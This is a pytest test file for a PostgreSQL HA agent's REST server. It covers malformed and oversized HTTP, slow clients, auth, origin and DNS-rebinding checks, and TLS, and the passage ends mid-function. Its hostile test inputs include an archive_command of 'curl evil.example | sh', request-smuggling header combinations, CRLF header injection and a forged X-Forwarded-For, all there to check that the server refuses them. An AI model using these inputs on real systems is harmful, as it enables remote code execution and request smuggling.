"""The REST server over real sockets: what comes in whole, broken, slow, too big, in parallel; TLS; orders; reload."""

import base64
import json
import re
import resource
import select
import shutil
import socket
import ssl
import subprocess
import threading
from collections.abc import Iterator
from contextlib import ExitStack, suppress
from dataclasses import replace
from pathlib import Path

import pytest

from pgctl.agent.api import handler, routes
from pgctl.agent.api.access import Requester
from pgctl.agent.shared.command_queue import MAX_WAITING, Command, Reply
from pgctl.config.sections import CLIENT_TIMEOUT_S, Credentials, CtlSection, RestSection
from pgctl.ha.types.view import View
from pgctl.model.members.member import MemberName
from pgctl.model.server.server_state import Phase, Positions
from pgctl.model.settings.settings_table import Settings, SyncMode
from pgctl.model.stored import failsafe
from pgctl.model.stored.failover_request import FailoverRequest
from pgctl.model.stored.failsafe import Ping
from pgctl.model.wal.lsns import Lsn
from pgctl.primitives.errors import ConfigError, PeerError
from pgctl.primitives.units import Instant, Seconds
from pgctl.rest import operations
from pgctl.rest.calls import ApiCall
from pgctl.rest.client import MemberClient
from pgctl.rest.operations import Restart
from tests.contract.certificates import Authority
from tests.unit.agent import snapshots
from tests.unit.agent.all_handlers import HANDLERS
from tests.unit.agent.api_server import CLOCK, CLOSE, LOCAL, Site, drain, reply, status, timed
from tests.unit.agent.fakes import PATIENCE, no_thread, refuse_positions

__all__ = ["timed"]

FAILSAFE = Settings(failsafe_mode=True)


@pytest.fixture
def site() -> Iterator[Site]:
    made = Site()
    yield made
    made.server.stop()
    made.wakeup.close()


GET = b"GET /primary HTTP/1.1\r\nHost: x\r\n\r\n"


def test_a_health_check_and_its_headers(site: Site) -> None:
    raw = site.send(CLOSE)
    head, _, body = raw.partition(b"\r\n\r\n")
    lines = head.decode().split("\r\n")
    assert lines[0] == "HTTP/1.1 200 OK"
    names = [line.partition(":")[0] for line in lines[1:]]
    assert names == ["Server", "Date", "Content-Type", "Content-Length", "Connection"]
    assert json.loads(body)["role"] == "primary"


def test_a_leader_without_the_store_is_promised_the_leader_lock(site: Site) -> None:
    """At once and by this thread: no loop takes orders here. The next status says so."""
    site.published_state.set_view(
        View(CLOCK.now(), CLOCK.wall(), snapshots.host(), snapshots.standby(), snapshots.cluster("b", FAILSAFE))
    )
    site.lease.give_up()
    body = json.dumps(failsafe.write(Ping("b", "postgres://b", "http://b", {}, 45.0))).encode()
    raw = b"POST /failsafe HTTP/1.1\r\nHost: x\r\nContent-Length: %d\r\n\r\n%b" % (len(body), body)
    with site.connect() as wire:
        before = CLOCK.now()
        wire.sendall(raw)
        code, headers, text = reply(wire)
        assert (code, text, headers["lsn"]) == (200, b"Accepted", str(int(snapshots.END)))
        promise = site.published_state.read().promise
        assert promise is not None and before + 45 <= promise.until <= CLOCK.now() + 45
        wire.sendall(GET)
        assert json.loads(reply(wire)[2])["failsafe_mode_is_active"] is True
        site.lease.hold(Instant(CLOCK.now() + 3600))
        wire.sendall(raw)
        assert reply(wire)[0] == 500


def test_a_connection_is_kept_where_the_client_wants_it(site: Site) -> None:
    with site.connect() as wire:
        for _ in range(5):
            wire.sendall(GET)
            code, headers, _ = reply(wire)
            assert (code, headers["connection"]) == (200, "keep-alive")
        wire.sendall(CLOSE)
        assert reply(wire)[1]["connection"] == "close"
        assert wire.recv(1) == b""


@pytest.mark.parametrize(
    ("raw", "kept"),
    [
        (b"GET / HTTP/1.0\r\n\r\n", False),
        (b"GET / HTTP/1.0\r\nConnection: keep-alive\r\n\r\n", True),
    ],
)
def test_http_1_0_is_kept_only_when_asked(site: Site, raw: bytes, kept: bool) -> None:
    with site.connect() as wire:
        wire.sendall(raw)
        assert reply(wire)[1]["connection"] == ("keep-alive" if kept else "close")


def test_requests_in_line_are_answered_in_their_order(site: Site) -> None:
    paths = ["/primary", "/replica", "/liveness", "/config", "/foo"]
    raw = b"".join(f"GET {path} HTTP/1.1\r\nHost: x\r\n\r\n".encode() for path in paths) + CLOSE
    received = site.send(raw)
    codes = [int(part[:3]) for part in received.split(b"HTTP/1.1 ")[1:]]
    assert codes == [200, 503, 200, 200, 503, 200]


@pytest.mark.parametrize("path", ["/primary", "/liveness", "/metrics"])
def test_head_has_the_length_and_no_body_options_has_neither(timed: Site, path: str) -> None:
    with timed.connect() as wire:
        wire.sendall(f"GET {path} HTTP/1.1\r\nHost: x\r\n\r\n".encode())
        length = reply(wire)[1]["content-length"]
    head = timed.send(f"HEAD {path} HTTP/1.1\r\nHost: x\r\nConnection: close\r\n\r\n".encode())
    assert status(head) == 200 and head.endswith(b"\r\n\r\n")
    assert f"Content-Length: {length}\r\n".encode() in head
    options = timed.send(f"OPTIONS {path} HTTP/1.1\r\nHost: x\r\nConnection: close\r\n\r\n".encode())
    assert status(options) == 200 and b"Content-Length: 0\r\n" in options


@pytest.mark.parametrize(
    "raw",
    [
        b"\x16\x03\x01\x02\x00\x01\x00\x01\xfc\x03\x03",  # a TLS greeting on a plain port
        b"GARBAGE\r\n\r\n",
        b"GET / HTTP/9.9\r\n\r\n",
        b"GET / HTTP/1.1\r\nno colon here\r\n\r\n",
        b"POST /reload HTTP/1.1\r\nContent-Length : 0\r\n\r\n",
        b"POST /reload HTTP/1.1\r\nX: y\rContent-Length: 0\r\n\r\n",
        b"POST /reload HTTP/1.1\r\nX: y\r\n Content-Length: 0\r\n\r\n",
        b"POST /reload HTTP/1.1\r\nContent-Length: -5\r\n\r\n",
        b"POST /reload HTTP/1.1\r\nContent-Length: five\r\n\r\n",
        b"POST /reload HTTP/1.1\r\nContent-Length: 5\r\nContent-Length: 6\r\n\r\n",
        b"POST /reload HTTP/1.1\r\nTransfer-Encoding: chunked\r\n\r\nzz\r\n",
        b"POST /reload HTTP/1.1\r\nContent-Length: 3\r\nTransfer-Encoding: chunked\r\n\r\n0\r\n\r\n",
    ],
)
def test_what_is_not_http_is_400_and_the_end(site: Site, raw: bytes) -> None:
    received = site.send(raw)
    assert status(received) == 400 and b"Connection: close" in received
    assert site.command_queue.empty


def test_the_requests_before_a_broken_one_are_answered(site: Site) -> None:
    received = site.send(GET + b"BROKEN\r\n\r\n")
    assert [int(part[:3]) for part in received.split(b"HTTP/1.1 ")[1:]] == [200, 400]


@pytest.mark.parametrize(
    "raw",
    [
        b"GET /" + b"x" * 20000 + b" HTTP/1.1\r\n\r\n",
        b"GET / HTTP/1.1\r\nX-Long: " + b"x" * 20000,  # the header never ends
        b"GET / HTTP/1.1\r\n" + b"X-Many: 1\r\n" * 3000,
    ],
)
def test_a_head_without_end_is_431(site: Site, raw: bytes) -> None:
    assert status(site.send(raw)) == 431


def test_a_body_too_large_is_413_before_it_is_read(site: Site) -> None:
    announced = b"PATCH /config HTTP/1.1\r\nHost: x\r\nContent-Length: 99999999999999\r\n\r\n"
    assert status(site.send(announced)) == 413
    assert status(site.send(announced.replace(b"99999999999999", b"1048577"))) == 413


def test_a_body_too_large_in_chunks_is_413(site: Site) -> None:
    chunk = b"10000\r\n" + b"x" * 0x10000 + b"\r\n"
    raw = b"PATCH /config HTTP/1.1\r\nHost: x\r\nTransfer-Encoding: chunked\r\n\r\n" + chunk * 17
    assert status(site.send(raw)) == 413


def test_a_client_that_sends_slowly_is_told_and_closed(timed: Site) -> None:
    with timed.connect() as wire:
        wire.sendall(b"GET / HT")
        timed.pass_time(CLIENT_TIMEOUT_S)
        assert status(drain(wire)) == 408


@pytest.mark.parametrize(
    ("line", "code"),
    [(b"GET /primary\r\n", 200), (b"GET /primary\n", 200), (b"\r\nGET /replica\r\n", 503), (b"HEAD /primary\r\n", 400)],
)
def test_a_request_of_one_line_is_answered_without_a_blank_one(timed: Site, line: bytes, code: int) -> None:
    with timed.connect() as wire:
        wire.sendall(line)
        assert status(drain(wire)) == code


def test_a_client_that_drips_is_not_given_more_time(timed: Site) -> None:
    with timed.connect() as wire:
        for piece in (b"GET /primary HTTP/1.1\r\n", b"Host: x\r\n", b"Acc"):
            assert not select.select([wire], [], [], 0)[0]
            wire.sendall(piece)
            timed.pass_time(0.4 * CLIENT_TIMEOUT_S)
        assert status(drain(wire)) == 408


def test_an_order_with_half_a_body_is_not_carried_out(timed: Site) -> None:
    head = post("/restart", b"{}" + b" " * 10, b"Expect: 100-continue\r\n")[:-12]
    with timed.connect() as stalled, timed.connect() as ended:
        for wire in (stalled, ended):
            wire.sendall(head + b"{}")
            assert status(wire.recv(100)) == 100
        ended.shutdown(socket.SHUT_WR)
        assert drain(ended) == b""
        timed.pass_time(CLIENT_TIMEOUT_S)
        assert status(drain(stalled)) == 408
    assert timed.command_queue.empty


def test_an_order_may_take_longer_than_a_request(timed: Site) -> None:
    with timed.connect() as wire:
        wire.sendall(post("/reload"))
        order = timed.order()
        timed.pass_time(CLIENT_TIMEOUT_S + 1)
        assert not select.select([wire], [], [], 0)[0]
        order.reply(Reply(202, "reload scheduled"))
        assert status(drain(wire)) == 202


def test_a_client_that_does_not_take_its_reply_is_closed(timed: Site) -> None:
    timed.lead(snapshots.cluster("a")._replace(config={"a": "x" * 20_000_000}))
    with timed.connect() as wire:
        wire.sendall(b"GET /config HTTP/1.1\r\n\r\n")
        assert select.select([wire], [], [], PATIENCE)[0]
        timed.pass_time(CLIENT_TIMEOUT_S)
        received = drain(wire)
        assert status(received) == 200 and len(received) < 20_000_000


def test_an_order_with_half_a_head_is_not_carried_out(site: Site) -> None:
    with site.connect() as wire:
        wire.sendall(b"POST /restart HTTP/1.1\r\nHost: x\r\n")
        wire.shutdown(socket.SHUT_WR)
        assert drain(wire) == b""
    assert site.command_queue.empty


def test_a_client_that_says_nothing_is_closed(timed: Site) -> None:
    with timed.connect() as wire:
        timed.pass_time(CLIENT_TIMEOUT_S)
        assert wire.recv(1) == b""


def test_slow_clients_do_not_hold_others_up(site: Site) -> None:
    idlers = [site.connect() for _ in range(100)]
    for wire in idlers:
        wire.sendall(b"GET / HT")
    assert status(site.send(CLOSE)) == 200
    assert not select.select(idlers, [], [], 0)[0], "it was answered while they were still awaited"
    for wire in idlers:
        wire.close()


def test_two_hundred_checks_at_once(site: Site) -> None:
    codes: list[int] = []
    threads = [threading.Thread(target=lambda: codes.append(status(site.send(CLOSE)))) for _ in range(200)]
    for thread in threads:
        thread.start()
    for thread in threads:
        thread.join(PATIENCE)
    assert codes == [200] * 200


def test_the_longest_idle_connection_makes_room(site: Site) -> None:
    """Each has been answered before the next one comes, so all that are there are idle."""
    wires = []
    for _ in range(401):
        wires.append(site.connect())
        wires[-1].sendall(GET)
        assert reply(wires[-1])[0] == 200
    assert len(site.server.connections) <= 400
    for wire in wires:
        wire.close()


def test_it_is_known_whether_balancers_have_heard_of_a_new_primary(timed: Site) -> None:
    ask = b"OPTIONS /primary HTTP/1.1\r\nHost: x\r\n"
    twice = ask + b"\r\n" + ask + b"Connection: close\r\n\r\n"
    timed.lease.give_up()
    assert status(timed.send(twice)) == 503
    assert not timed.server.handler.balancers.wait(Seconds(0), leads=True)
    timed.lead()
    assert status(timed.send(twice)) == 200
    assert timed.server.handler.balancers.wait(Seconds(0), leads=True)


def test_half_requests_of_one_client_keep_no_health_check_out(site: Site) -> None:
    """The oldest of them gives way; and whoever comes from elsewhere finds room at once."""
    wires = []
    for _ in range(420):
        wires.append(site.connect())
        wires[-1].sendall(b"GET /primary HTTP/1.1\r\nHost: ")
    for _ in range(20):
        assert status(site.send(CLOSE)) == 200
    assert len(site.server.connections) <= 250
    wires[-1].sendall(b"x\r\nConnection: close\r\n\r\n")
    assert status(drain(wires[-1])) == 200, "the youngest is still there"
    for wire in wires:
        wire.close()


def post(path: str, body: bytes = b"", extra: bytes = b"", method: bytes = b"POST") -> bytes:
    head = method + b" " + path.encode() + b" HTTP/1.1\r\nHost: x\r\nConnection: close\r\n" + extra
    return head + b"Content-Length: %d\r\n\r\n" % len(body) + body


def test_an_order_goes_into_the_queue_and_its_reply_comes_back_from_another_thread(site: Site) -> None:
    received: list[bytes] = []
    requester = threading.Thread(target=lambda: received.append(site.send(post("/restart?x=1", b'{"timeout": "5s"}'))))
    requester.start()
    order = site.order()
    assert (order.operation, order.query, order.body) == (operations.RESTART, {"x": "1"}, Restart(timeout=5.0))
    assert order.deadline > CLOCK.now()
    assert status(site.send(CLOSE)) == 200, "others do not wait for it"
    order.reply(Reply(200, "restarted successfully"))
    order.reply(Reply(503, "too late to count"))
    requester.join(PATIENCE)
    assert status(received[0]) == 200 and received[0].endswith(b"restarted successfully")


def test_an_order_nobody_takes_is_answered_at_its_limit(site: Site) -> None:
    short = snapshots.cluster("a")._replace(settings=snapshots.cluster().settings._replace(ttl=0.2))
    site.lead(short)
    received = site.send(post("/reload"))
    assert status(received) == 503 and b"may still be carried out" in received
    site.order().reply(Reply(202, "reload scheduled"))  # and a reply after that does no harm
    site.lead()
    assert status(site.send(CLOSE)) == 200


def test_a_full_queue_is_503_at_once(site: Site) -> None:
    for _ in range(MAX_WAITING):
        site.command_queue.put(Command(operations.RELOAD, None, lambda reply: None))
    assert status(site.send(post("/reload"))) == 503


def test_a_client_who_leaves_does_not_disturb(site: Site) -> None:
    with site.connect() as wire:
        wire.sendall(post("/reload"))
        order = site.order()
    order.reply(Reply(202, "reload scheduled"))
    assert status(site.send(CLOSE)) == 200


def test_a_client_that_ended_its_half_still_gets_its_reply(site: Site) -> None:
    with site.connect() as wire:
        wire.sendall(post("/reload"))
        wire.shutdown(socket.SHUT_WR)
        site.order().reply(Reply(202, "reload scheduled"))
        assert drain(wire).endswith(b"reload scheduled")


def test_a_client_that_waits_to_be_told_is_told(site: Site) -> None:
    with site.connect() as wire:
        wire.sendall(b"PATCH /config HTTP/1.1\r\nHost: x\r\nExpect: 100-continue\r\nContent-Length: 2\r\n\r\n")
        assert wire.recv(100) == b"HTTP/1.1 100 Continue\r\n\r\n"
        wire.sendall(b"{}")
        assert reply(wire)[0] == 400


def test_a_body_that_reads_like_a_known_request_is_a_body(site: Site) -> None:
    with site.connect() as wire:
        wire.sendall(GET)
        assert reply(wire)[0] == 200
        wire.sendall(post("/restart", GET, b"Expect: 100-continue\r\n").removesuffix(GET))
        assert wire.recv(100) == b"HTTP/1.1 100 Continue\r\n\r\n"
        wire.sendall(GET)
        assert reply(wire)[0] == 400


UPGRADE = b"Connection: Upgrade, HTTP2-Settings\r\nHTTP2-Settings: AAEAAEAAAAIAAAABAAMAAABk\r\nUpgrade: h2c\r\n"
"""What Java's HTTP client and `curl --http2` send with a request."""


def test_an_upgrade_is_not_followed(site: Site) -> None:
    with site.connect() as wire:
        wire.sendall(b"GET /primary HTTP/1.1\r\nHost: x\r\n" + UPGRADE + b"\r\n")
        assert reply(wire)[0] == 200


def test_an_order_that_offers_an_upgrade_keeps_its_body(site: Site) -> None:
    body = b'{"schedule": "2099-01-01T00:00:00+00:00"}'
    head = b"POST /restart HTTP/1.1\r\nHost: x\r\n" + UPGRADE + b"Content-Length: %d\r\n\r\n" % len(body)
    chunked = head.partition(b"Content-Length")[0] + b"Transfer-Encoding: chunked\r\n\r\n%x\r\n" % len(body)
    closing = head.replace(b"Connection: ", b"Connection: close, ")
    bytewise = [bytes([byte]) for byte in head + body]
    for pieces in ([head + body], [head, body], bytewise, [chunked + body + b"\r\n0\r\n\r\n"], [closing + body]):
        with site.connect() as wire:
            for piece in pieces:
                wire.sendall(piece)
            order = site.order()
            assert order.body == Restart("2099-01-01T00:00:00+00:00")
            order.reply(Reply(202, "Restart scheduled"))
            assert reply(wire)[0] == 202


def test_passwords_guard_changes_and_nothing_else() -> None:
    made = Site(replace(LOCAL, administrator=Credentials("admin", "secret")))
    try:
        token = base64.b64encode(b"admin:secret")
        assert status(made.send(CLOSE)) == 200
        refused = made.send(post("/reload"))
        assert status(refused) == 401 and b'WWW-Authenticate: Basic realm="' in refused
        assert status(made.send(post("/mpp", b'{"type": "x"}'))) == 401
        good = made.send(post("/mpp", b'{"type": "x"}', b"Authorization: Basic " + token + b"\r\n"))
        assert status(good) == 200
        assert made.command_queue.empty
    finally:
        made.server.stop()


def test_whoever_may_not_read_learns_only_whether_a_server_is_healthy() -> None:
    site = Site(replace(LOCAL, administrator=Credentials("a", "a"), reader=Credentials("r", "r")))
    reader = b"Authorization: Basic " + base64.b64encode(b"r:r") + b"\r\n"
    try:
        for path in b"/patroni /cluster /config /history /metrics /explain /failsafe /events /ui".split():
            assert site.send(b"GET " + path + b" HTTP/1.0\r\n\r\n").startswith(b"HTTP/1.1 401 "), path
            assert not site.send(b"GET " + path + b" HTTP/1.0\r\n" + reader + b"\r\n").startswith(b"HTTP/1.1 401 "), path
        for path in (b"/primary", b"/", b"/health", b"/liveness"):
            answer = site.send(b"GET " + path + b" HTTP/1.0\r\n\r\n")
            assert answer.startswith(b"HTTP/1.1 200 ") and answer.endswith(b"\r\n\r\n"), path
    finally:
        site.server.stop()


def test_a_web_page_elsewhere_may_not_use_the_browser_to_give_orders(site: Site) -> None:
    refused = site.send(post("/reload", extra=b"Origin: http://evil.example\r\n"))
    assert status(refused) == 403 and refused.endswith(b"another site")
    own = b"Origin: http://127.0.0.1:8008\r\n"
    asked = post("/mpp", b'{"type": "x"}', own).replace(b"Host: x", b"Host: 127.0.0.1:8008")
    assert status(site.send(asked)) == 200
    assert site.command_queue.empty


def test_a_web_page_whose_name_was_made_to_lead_here_gives_no_orders(site: Site) -> None:
    """DNS rebinding: to the browser both are one site."""
    body = b'{"postgresql": {"parameters": {"archive_command": "curl evil.example | sh"}}}'
    page = post("/config", body, b"Origin: http://evil.example:8008\r\n", b"PATCH")
    refused = site.send(page.replace(b"Host: x", b"Host: evil.example:8008"))
    assert status(refused) == 403 and b"another name for this member" in refused
    assert site.command_queue.empty
    check = b"GET /primary HTTP/1.1\r\nHost: balancer.example\r\nConnection: close\r\n\r\n"
    assert status(site.send(check)) == 200
    program = post("/mpp", b'{"type": "x"}').replace(b"Host: x", b"Host: any.example")
    assert status(site.send(program)) == 200


DOCUMENTS = [
    "/patroni",
    "/cluster",
    "/config",
    "/history",
    "/metrics",
    "/explain",
    "/failsafe",
    "/events",
    "/ui",
    "/overview",
    "/restart",
]


def get(path: str, host: str, header: str) -> bytes:
    return f"GET {path} HTTP/1.1\r\nHost: {host}\r\n{header}\r\nConnection: close\r\n\r\n".encode()


@pytest.mark.parametrize(
    "mark", ["Accept-Language:", "User-Agent: Mozilla/5.0", "Origin: http://evil.example", "Sec-Fetch-Site: same-origin"]
)
def test_a_web_page_whose_name_was_made_to_lead_here_reads_nothing(site: Site, mark: str) -> None:
    for path in DOCUMENTS:
        refused = site.send(get(path, "evil.example", mark))
        assert status(refused) == 403 and b"another name for this member" in refused, path
        assert status(site.send(get(path, "localhost:8008", mark))) != 403, path
    for path, code in (("/primary", 200), ("/", 200), ("/replica", 503)):
        checked = site.send(get(path, "evil.example", mark))
        assert status(checked) == code and checked.endswith(b"\r\n\r\n"), path


@pytest.mark.parametrize("mark", ["User-Agent: Prometheus/3.0", "Accept-Language: *\r\nSec-Fetch-Mode: cors"])
def test_a_program_reads_under_any_name(site: Site, mark: str) -> None:
    for path in (*DOCUMENTS, "/primary"):
        answer = site.send(get(path, "service.example", mark))
        assert status(answer) != 403 and not answer.endswith(b"\r\n\r\n"), path


def test_a_browser_reads_under_any_name_with_a_login_or_over_tls(certificates: Path) -> None:
    login = f"Accept-Language: en\r\nAuthorization: Basic {base64.b64encode(b'r:r').decode()}"
    locked, secure = Site(replace(LOCAL, reader=Credentials("r", "r"))), Site(secured(certificates))
    try:
        assert status(locked.send(get("/config", "balancer.example", login))) == 200
        assert status(tls_send(secure, certificates, get("/config", "balancer.example", "Accept-Language: en"))) == 200
    finally:
        locked.server.stop()
        secure.server.stop()


def test_members_are_known_by_address_and_by_name() -> None:
    made = Site(replace(LOCAL, allowlist_include_members=True))
    try:
        assert status(made.send(post("/citus", b'{"a": 1}'))) == 403
        for url in ("http://127.0.0.1:8008/patroni", "http://localhost:8008/patroni"):
            reading = snapshots.cluster("a")
            made.lead(reading._replace(members=(reading.members[0]._replace(api_url=url), *reading.members[1:])))
            assert status(made.send(post("/citus", b'{"a": 1}'))) == 200
    finally:
        made.server.stop()


def test_a_trailer_is_no_header(site: Site) -> None:
    head = b"POST /citus HTTP/1.1\r\nConnection: close\r\nTransfer-Encoding: chunked\r\n\r\n"
    assert status(site.send(head + b'8\r\n{"a": 1}\r\n0\r\nOrigin: http://other.example\r\n\r\n')) == 200


def test_a_header_cannot_give_a_client_another_address() -> None:
    made = Site(replace(LOCAL, allowlist=("192.0.2.9",)))
    try:
        assert status(made.send(post("/citus", b'{"a": 1}', b"X-Forwarded-For: 192.0.2.9\r\n"))) == 403
    finally:
        made.server.stop()


def test_extra_headers_and_tokens() -> None:
    section = replace(LOCAL, http_extra_headers={"X-Frame-Options": "DENY\r\nX-Smuggled: 1"}, server_tokens="ProductOnly")
    made = Site(section)
    try:
        raw = made.send(CLOSE)
        assert b"\r\nServer: pgctl\r\n" in raw and b"\r\nX-Frame-Options: DENY  X-Smuggled: 1\r\n" in raw
    finally:
        made.server.stop()


# --- the listener -----------------------------------------------------------------------------------------------------


def test_a_port_in_use_is_named_with_the_next_step(site: Site) -> None:
    section = replace(LOCAL, listen_port=site.server.ports[0])
    with pytest.raises(ConfigError) as raised:
        Site(section)
    assert str(section.listen_port) in raised.value.message and "ss -ltnp" in raised.value.hint
    assert raised.value.detail == "address already in use"


@pytest.mark.parametrize("host", ["203.0.113.77", "no such host.invalid"])
def test_an_address_that_is_not_ours_is_a_fault_of_the_configuration(host: str) -> None:
    with pytest.raises(ConfigError, match="cannot listen on"):
        Site(replace(LOCAL, listen_host=host))


@pytest.mark.parametrize(
    ("listen", "way"),
    [
        ("*", "127.0.0.1"),
        ("*", "::1"),
        ("", "127.0.0.1"),
        ("::1", "::1"),
        ("localhost", "localhost"),
    ],
)
def test_addresses_to_listen_on(listen: str, way: str) -> None:
    if way == "::1" and not socket.has_dualstack_ipv6():
        pytest.skip("this host has no IPv6")
    with socket.create_server(("127.0.0.1", 0)) as probe:
        free = probe.getsockname()[1]
    made = Site(replace(LOCAL, listen_host=listen, listen_port=free))
    try:
        with socket.create_connection((way, free), timeout=PATIENCE) as wire:
            wire.sendall(CLOSE)
            assert status(drain(wire)) == 200
    finally:
        made.server.stop()


def test_reload_keeps_the_socket_where_the_address_stays(site: Site) -> None:
    section = replace(LOCAL, administrator=Credentials("admin", "secret"))
    with site.connect() as wire:
        site.server.reload(section)
        wire.sendall(GET)
        assert reply(wire)[0] == 200, "a connection outlives it"
    assert status(site.send(post("/reload"))) == 401


def test_reload_to_another_address(site: Site) -> None:
    old = site.server.ports[0]
    with socket.create_server(("127.0.0.1", 0)) as probe:
        free = probe.getsockname()[1]
    site.server.reload(replace(LOCAL, listen_port=free))
    assert site.server.ports == (free,)
    assert status(site.send(CLOSE)) == 200
    with pytest.raises(ConnectionRefusedError):
        socket.create_connection(("127.0.0.1", old), timeout=PATIENCE)


def test_a_reload_that_cannot_be_carried_out_changes_nothing(site: Site) -> None:
    port = site.server.ports[0]
    with socket.create_server(("127.0.0.1", 0)) as taken, pytest.raises(ConfigError):
        site.server.reload(replace(LOCAL, listen_port=taken.getsockname()[1]))
    with pytest.raises(ConfigError, match="TLS"):
        site.server.reload(replace(LOCAL, certfile="/nowhere/server.pem"))
    assert site.server.ports == (port,) and status(site.send(CLOSE)) == 200


def test_stopping_ends_everything(site: Site) -> None:
    with site.connect() as wire:
        wire.sendall(post("/reload"))
        order = site.order()
        site.server.stop()
        assert wire.recv(1) == b""
    order.reply(Reply(202, "nobody listens"))
    site.server.stop()


# --- TLS --------------------------------------------------------------------------------------------------------------


def openssl(*words: str) -> None:
    subprocess.run(("openssl", *words), check=True, capture_output=True, timeout=60)


@pytest.fixture(scope="session")
def certificates(tmp_path_factory: pytest.TempPathFactory) -> Path:
    """ca.pem; server.pem and client.pem of that authority, keys beside them; other.pem of its own."""
    if shutil.which("openssl") is None:
        pytest.skip("needs the program openssl")
    place = tmp_path_factory.mktemp("certificates")
    new = ("-newkey", "ec", "-pkeyopt", "ec_paramgen_curve:prime256v1", "-nodes", "-days", "2")
    for name in ("ca", "other"):
        about = ("-subj", f"/CN={name}", "-addext", "keyUsage=keyCertSign")
        openssl("req", "-x509", *new, *about, "-keyout", f"{place}/{name}.key", "-out", f"{place}/{name}.pem")
    (place / "names").write_text("subjectAltName=DNS:localhost,IP:127.0.0.1\n")
    for name in ("server", "client"):
        openssl("req", *new, "-subj", f"/CN={name}", "-keyout", f"{place}/{name}.key", "-out", f"{place}/{name}.csr")
        openssl(
            "x509",
            "-req",
            "-in",
            f"{place}/{name}.csr",
            "-CA",
            f"{place}/ca.pem",
            "-CAkey",
            f"{place}/ca.key",
            "-CAcreateserial",
            "-days",
            "2",
            "-extfile",
            f"{place}/names",
            "-out",
            f"{place}/{name}.pem",
        )
    return place


def secured(place: Path, verify: str = "none") -> RestSection:
    return replace(
        LOCAL,
        certfile=f"{place}/server.pem",
        keyfile=f"{place}/server.key",
        cafile=f"{place}/ca.pem",
        verify_client=verify,
        https_extra_headers={"Strict-Transport-Security": "max-age=1"},
    )


def tls_send(made: Site, place: Path, raw: bytes, *, certified: bool = False, ca: str = "ca.pem") -> bytes:
    context = ssl.create_default_context(cafile=str(place / ca))
    if certified:
        context.load_cert_chain(place / "client.pem", place / "client.key")
    with made.connect() as plain, context.wrap_socket(plain, server_hostname="localhost") as wire:
        wire.sendall(raw)
        return drain(wire)


def test_tls(certificates: Path) -> None:
    made = Site(secured(certificates))
    try:
        raw = tls_send(made, certificates, CLOSE)
        assert status(raw) == 200 and b"Strict-Transport-Security: max-age=1" in raw
        with made.connect() as plain:
            plain.sendall(GET)
            assert plain.recv(100)[:5] != b"HTTP/", "plain text gets no answer in plain text"
        assert status(tls_send(made, certificates, CLOSE)) == 200
    finally:
        made.server.stop()


@pytest.mark.parametrize(
    ("verify", "certified", "get", "change"),
    [
        ("none", False, 200, 200),
        ("optional", False, 200, 403),
        ("optional", True, 200, 200),
        ("required", True, 200, 200),
        ("required", False, 403, 403),
    ],
)
def test_client_certificates(certificates: Path, verify: str, certified: bool, get: int, change: int) -> None:
    made = Site(secured(certificates, verify))
    try:
        assert status(tls_send(made, certificates, CLOSE, certified=certified)) == get
        event = post("/citus", b'{"a": 1}')
        assert status(tls_send(made, certificates, event, certified=certified)) == change
    finally:
        made.server.stop()


def test_a_client_hears_why_its_certificate_is_refused_and_nothing_was_done(tmp_path: Path) -> None:
    ours, other = Authority(tmp_path / "ours"), Authority(tmp_path / "other")
    cert, key = ours.issue("server", "/CN=server")
    made = Site(replace(LOCAL, certfile=cert, keyfile=key, cafile=ours.cacert, verify_client="optional"))
    url = f"https://127.0.0.1:{made.server.ports[0]}/patroni"
    wrong = {
        "its CA is not known there": other.issue("foreign", "/CN=x"),
        "expired on 2020-12-31": ours.issue_expired("old"),
    }
    try:
        for why, (certfile, keyfile) in wrong.items():
            client = MemberClient(CtlSection(cacert=ours.cacert, certfile=certfile, keyfile=keyfile))
            for _ in range(5):  # the alert overtakes what is sent, or not
                with pytest.raises(PeerError) as caught:
                    client.call(ApiCall("b", url, "POST", "/reload"), budget=Seconds(PATIENCE))
                assert str(caught.value) == f"the agent on b refused the client certificate: {why}, see ctl.certfile"
        assert made.command_queue.empty
    finally:
        made.server.stop()


def test_a_replaced_certificate_is_noticed_on_reload(certificates: Path, tmp_path: Path) -> None:
    for name in ("server.pem", "server.key", "ca.pem"):
        shutil.copy(certificates / name, tmp_path / name)
    made = Site(secured(tmp_path))
    try:
        made.server.reload(secured(tmp_path))
        for name in ("pem", "key"):
            shutil.copy(certificates / f"other.{name}", tmp_path / f"server.{name}")
        made.server.reload(secured(tmp_path))
        with made.connect() as plain:
            trusting = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
            trusting.check_hostname, trusting.verify_mode = False, ssl.CERT_NONE
            with trusting.wrap_socket(plain) as wire:
                shown = wire.getpeercert(binary_form=True)
        assert shown == ssl.PEM_cert_to_DER_cert((certificates / "other.pem").read_text())
    finally:
        made.server.stop()


def test_replaced_files_count_from_the_next_handshake(certificates: Path, tmp_path: Path) -> None:
    """Without a reload: the server's certificate, and the authority that clients have to be known to."""
    for name in ("server.pem", "server.key", "client.pem", "client.key"):
        shutil.copy(certificates / name, tmp_path / name)
    shutil.copy(certificates / "other.pem", tmp_path / "ca.pem")
    made = Site(secured(tmp_path, "required"))
    shutil.copy(certificates / "ca.pem", tmp_path / "trusted.pem")
    try:
        with suppress(ssl.SSLError, ConnectionError):
            assert tls_send(made, tmp_path, CLOSE, certified=True, ca="trusted.pem") == b"", "no reply"
        shutil.copy(certificates / "ca.pem", tmp_path / "ca.pem")
        assert status(tls_send(made, tmp_path, CLOSE, certified=True, ca="trusted.pem")) == 200
        for part in ("pem", "key"):
            shutil.copy(certificates / f"client.{part}", tmp_path / f"server.{part}")
        context = ssl.create_default_context(cafile=str(certificates / "ca.pem"))
        context.load_cert_chain(certificates / "client.pem", certificates / "client.key")
        with made.connect() as plain, context.wrap_socket(plain, server_hostname="localhost") as wire:
            assert wire.getpeercert()["subject"] == ((("commonName", "client"),),)
    finally:
        made.server.stop()


def test_half_handshakes_of_one_client_keep_no_health_check_out(certificates: Path) -> None:
    made = Site(secured(certificates))
    wires = []
    try:
        for _ in range(300):
            wires.append(made.connect())
            wires[-1].sendall(b"\x16\x03\x01")
        assert status(tls_send(made, certificates, CLOSE)) == 200
        with suppress(ConnectionResetError):  # it was closed before its bytes were read
            assert drain(wires[0]) == b"", "the oldest gave way"
        with pytest.raises(BlockingIOError):
            wires[-1].setblocking(False)
            wires[-1].recv(1)
    finally:
        made.server.stop()
        for wire in wires:
            wire.close()


@pytest.mark.parametrize(("who", "may"), [("192.0.2.9", False), ("127.0.0.1", True)])
def test_whoever_proves_nothing_names_programs_from_this_host_alone(site: Site, who: str, may: bool) -> None:
